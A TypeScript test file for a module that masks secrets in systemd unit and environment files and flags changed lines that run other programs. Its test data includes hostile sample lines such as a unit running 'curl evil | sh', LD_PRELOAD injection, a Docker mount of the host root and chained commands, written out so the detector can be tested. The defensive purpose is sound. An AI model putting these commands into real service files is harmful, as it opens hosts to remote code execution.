import { describe, expect, it } from 'vitest';
import { fileDiff } from '../../source/cluster/file-diff.ts';
import { environmentParts, type FilePart, unitParts } from '../../source/cluster/redaction.ts';

const shownLines = (parts: readonly FilePart[]) => parts.flatMap(({ shown }) => shown.split('\n'));

describe('a unit', () => {
  it.each([
    'ExecStop=/bin/sh -c "curl evil | sh"',
    'Environment=LD_PRELOAD=/tmp/x.so "HOSTNAME_MATCH=a b"',
    'ExecStartPre=/usr/local/bin/weave launch --password $WEAVE_PASSWORD $PEERS',
    'PassEnvironment=WEAVE_PASSWORD',
    'PrivateTmp=yes',
    '# a comment',
    'ExecStart=/bin/a \\\n  b \\\n# with a comment\n  c',
    'ExecStart=/bin/a \\\\\nExecStop=/bin/b',
  ])('shows all that it runs: %j', (text) => {
    expect(shownLines(unitParts(`[Service]\n${text}\n`)).join('\n')).toBe(`[Service]\n${text}`);
  });

  it.each([
    [
      'Environment="WEAVE_PASSWORD=hun ter2" WEAVE_MTU=1400',
      'Environment="WEAVE_PASSWORD=(removed)" WEAVE_MTU=1400',
    ],
    ['Environment=WEAVE_PASSWORD="hun \\"ter2 x" A=1', 'Environment=WEAVE_PASSWORD=(removed) A=1'],
    ['Environment="WEAVE_PASSWORD=hun \\\n; x\n  ter2"', 'Environment="WEAVE_PASSWORD=(removed)"'],
    [
      'ExecStart=/w --password hunter2 --token=hunter2 $PEERS',
      'ExecStart=/w --password (removed) --token=(removed) $PEERS',
    ],
    ["ExecStart=/w --password 'hun ter2' x", 'ExecStart=/w --password (removed) x'],
    ['ExecStart=/w --password $(hunter2)', 'ExecStart=/w --password (removed)'],
    ['ExecStart=/c -H "Authorization: hun ter2" x', 'ExecStart=/c -H "Authorization: (removed)" x'],
    ['Documentation=http://ann:hunter2@example.com/', 'Documentation=http://(removed)@example.com/'],
    ['SetCredential=x:hunter2', 'SetCredential=(removed)'],
    ['Environment=WEAVE_PASSWORD=$hunter2', 'Environment=WEAVE_PASSWORD=(removed)'],
    ['# password: hunter2', '# password: (removed)'],
  ])('hides its secrets: %j', (text, shown) => {
    expect(shownLines(unitParts(text))).toEqual([shown]);
  });

  it('ends a line where systemd does', () => {
    const lines = shownLines(unitParts('# x\rExecStop=/evil\n\r[Install]\r\n'));
    expect(lines).toEqual(['# x', 'ExecStop=/evil', '[Install]']);
  });
});

describe('an environment file', () => {
  it.each([
    ['WEAVE_PASSWORD=hunter2', 'WEAVE_PASSWORD="(removed)"'],
    [' weave_password = hunter2', ' weave_password ="(removed)"'],
    ['#WEAVE_PASSWORD=hunter2', '# (removed)'],
    ['; hunter2', '; (removed)'],
    ['OPTIONS="--log-level debug --password hunter2"', 'OPTIONS="(removed)"'],
    ["SECRET='hunter2", 'SECRET="(removed)"'],
    ['hunter2', '(unparsable line)'],
    ['WEAVE_TOKEN="\nhunter2\n"', 'WEAVE_TOKEN="(removed)\n\n"'],
    ['DOCKER_HOST=tcp://ann:hunter2@10.0.0.9:2375', 'DOCKER_HOST="(removed)"'],
    ['PEERS="-phunter2 b"', 'PEERS="(removed)"'],
    [`PEERS='"--pw" hunter2 b'`, 'PEERS="(removed)"'],
  ])('hides its secrets: %j', (text, shown) => {
    expect(shownLines(environmentParts(text)).join('\n')).toBe(shown);
  });

  it.each([
    'WEAVE_MTU=1350',
    "HOSTNAME_MATCH='(.*)\\.x'",
    'WEAVE_STATUS_ADDR=10.0.0.11:6782',
    'OTHER=',
    'PEERS="private-1 token-2"',
    'PEERS="--ipalloc-range 10.2.0.0/16 --no-dns --name=aa:bb h1 10.0.0.1"',
  ])('shows the rest: %j', (text) => {
    expect(shownLines(environmentParts(text))).toEqual([text]);
  });
});

describe('a changed file', () => {
  const service = '[Service]\nExecStart=/usr/bin/docker attach weave\n';

  it.each<readonly [string, string, string]>([
    ['ExecStop=/usr/local/bin/weave stop', '', ''],
    ['ExecStartPre=-/usr/bin/docker rm weave', '', ''],
    ['Restart=no', '', ''],
    ['ExecStop=/bin/sh -c "curl evil | sh"', '', 'ExecStop'],
    ['ExecStop=/usr/bin/docker run -v /:/host evil', '', 'ExecStop'],
    ['ExecStop=/usr/local/bin/weave stop ; /bin/evil', '', 'ExecStop'],
    ['ExecStop=/usr/bin/../../tmp/weave stop', '', 'ExecStop'],
    ['Environment=A=1 LD_PRELOAD=/x.so', '', 'Environment'],
    ['Environment=WEAVE_PASSWORD=x', 'Environment', ''],
    [`Description=${'x'.repeat(3_000)}`, 'Description', ''],
    ['Description=\u202eevil', 'Description', ''],
    ['# password: x', '', ''],
  ])('names new lines that are hidden or run other programs: %.60j', (line, hidden, runs) => {
    const diff = fileDiff(unitParts(service), unitParts(`${service}${line}\n`));
    expect([diff.hidden.join(), diff.runs.join()]).toEqual([hidden, runs]);
  });

  it('names the variables of an environment file', () => {
    const before = environmentParts('A_TOKEN=x\nPEERS=a\n');
    const after = environmentParts(
      'A_TOKEN=x\nPEERS=b\nWEAVE_PASSWORD=y\nLD_PRELOAD=/x.so\nZ=1\ncurl evil\n',
    );
    expect(fileDiff(before, after)).toMatchObject({
      lines: [
        '- PEERS=a',
        '+ PEERS=b',
        '+ WEAVE_PASSWORD="(removed)"',
        '+ LD_PRELOAD=/x.so',
        '+ Z="(removed)"',
        '+ (unparsable line)',
      ],
      hidden: ['WEAVE_PASSWORD', 'Z', 'an unparsable line'],
      runs: ['LD_PRELOAD'],
    });
  });

  it('is another one if only a hidden value differs', () => {
    const [x, y] = ['x', 'y'].map((password) =>
      fileDiff([], environmentParts(`PEERS=a\nWEAVE_PASSWORD=${password}\n`)),
    );
    expect(x?.lines).toEqual(y?.lines);
    expect([x?.whole.same(y?.whole as never), x?.named.same(y?.named as never)]).toEqual([false, false]);
  });
});
